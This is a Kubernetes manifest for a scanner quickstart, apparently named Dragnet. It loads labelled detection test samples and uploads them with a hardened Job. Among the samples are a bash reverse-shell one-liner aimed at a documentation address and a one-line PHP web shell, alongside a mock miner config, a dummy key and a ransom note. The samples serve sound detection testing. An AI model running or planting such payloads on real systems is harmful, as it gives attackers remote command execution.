# Harmless text samples, a dataset entry for one of them, and a Job that uploads both.
apiVersion: v1
kind: ConfigMap
metadata:
  name: samples
  namespace: dragnet-quickstart
data:
  miner-config.txt: |
    {
        "comment": "Not a working configuration: the pool's name is reserved by RFC 2606, the user is no wallet.",
        "pools": [
            {
                "algo": "rx/0",
                "url": "stratum+tcp://pool.dragnet.invalid:3333",
                "user": "dragnet-sample"
            }
        ],
        "donate-level": 0
    }
  private-key.txt: |
    -----BEGIN PRIVATE KEY-----
    AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
    AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
    AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
    AAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAAA
    -----END PRIVATE KEY-----
  ransom-note.txt: |
    This note is a sample for the rule ransom_note. Nothing was encrypted, and nobody wants money.

    All of your files have been encrypted by the Dragnet sample.
    Send 0 bitcoin to nobody. Then open the Tor Browser and close it again.
  reverse-shell.txt: |
    A line of text for the rule reverse_shell_bash. The address belongs to documentation (RFC 5737) and answers nobody.

        sh -i >& /dev/tcp/192.0.2.1/4444 0>&1
  web-shell.txt: |
    This file is text. No server runs it, and nothing here does anything by being read.
    It holds the shortest web shell there is, for the rule php_runs_request:

    <?php system($_GET['dragnet_sample']); ?>
---
apiVersion: v1
kind: ConfigMap
metadata:
  name: known-files
  namespace: dragnet-quickstart
data:
  # One JSON object per line, keyed by the file's SHA-256.
  known.jsonl: |
    {"sha256": "1b799a66ab4162c6ceb42f681647b709b7e878e6d39adb6021e97d6ad71aaf88", "package": "keys-of-the-letter-a", "package_version": "1.0", "known_good": true}
---
apiVersion: batch/v1
kind: Job
metadata:
  name: upload-samples
  namespace: dragnet-quickstart
spec:
  backoffLimit: 20 # the object storage may still be starting
  template:
    metadata:
      labels:
        app.kubernetes.io/name: upload-samples
      annotations: # a mesh's proxy lets the Job complete only if it is a native sidecar
        sidecar.istio.io/nativeSidecar: "true"
        config.alpha.linkerd.io/proxy-enable-native-sidecar: "true"
        config.beta.linkerd.io/proxy-enable-native-sidecar: "true"
    spec:
      restartPolicy: OnFailure
      automountServiceAccountToken: false
      securityContext:
        runAsNonRoot: true
        runAsUser: 65532
        runAsGroup: 65532
        fsGroup: 65532
        seccompProfile: {type: RuntimeDefault}
      containers:
        - name: upload
          image: dragnet:0.8.0
          command: [/dragnet, corpus, upload, /upload, "s3://quickstart"]
          env:
            - {name: AWS_ENDPOINT, value: "http://object-storage:7070"}
            - {name: AWS_REGION, value: us-east-1}
            - {name: AWS_ALLOW_HTTP, value: "true"}
            - name: AWS_ACCESS_KEY_ID
              valueFrom: {secretKeyRef: {name: object-storage, key: AWS_ACCESS_KEY_ID}}
            - name: AWS_SECRET_ACCESS_KEY
              valueFrom: {secretKeyRef: {name: object-storage, key: AWS_SECRET_ACCESS_KEY}}
          resources:
            requests: {cpu: 50m, memory: 64Mi}
            limits: {memory: 512Mi}
          securityContext:
            allowPrivilegeEscalation: false
            readOnlyRootFilesystem: true
            capabilities: {drop: [ALL]}
          volumeMounts:
            - {name: samples, mountPath: /upload/samples}
            - {name: known-files, mountPath: /upload/known}
      volumes:
        - name: samples
          configMap: {name: samples}
        - name: known-files
          configMap: {name: known-files}
